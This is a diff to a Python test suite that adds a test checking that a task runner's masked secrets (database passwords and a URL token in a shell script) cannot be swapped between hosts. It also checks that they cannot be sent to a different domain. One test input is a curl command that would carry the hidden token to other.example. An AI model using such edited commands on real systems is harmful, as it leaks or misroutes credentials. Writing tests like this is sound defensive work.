@@ -62,6 +62,21 @@ def test_a_masked_text_can_be_edited_around_its_secret(*, client, browser, send,
     assert kwargs_of(client, send(f"/tasks/{task['id']}/run", **typed)) == expected
 
 
+@pytest.mark.parametrize(
+    "command",
+    [
+        "mysql -h stage -p*** a; mysql -h prod -p*** a; curl https://shop.example/?token=***",
+        "mysql -h prod -p*** a; mysql -h stage -p*** a; curl https://other.example/?token=***",
+    ],
+)
+def test_the_secrets_of_a_script_do_not_change_places(client, browser, send, register, command):
+    script = "mysql -h prod -pFirst1 a; mysql -h stage -pSecond2 a; curl https://shop.example/?token=Third3"
+    task = register(target="shell.run", kwargs={"argv": ["sh", "-c", script]}, schedule=MANUAL)
+    shown = form_values_of(browser.get(f"/tasks/{task['id']}").text)
+    send(f"/tasks/{task['id']}/run", **shown | {"command": command})
+    assert client.get("/api/v1/runs").json["items"] == []
+
+
 @pytest.mark.parametrize("url", ["https://other.example/a?token=***", "https://shop.example/a?password=***"])
 def test_a_mask_does_not_take_its_secret_to_another_place(client, browser, send, register, url):
     task = register(target="http.request", kwargs={"url": URL}, schedule=MANUAL)
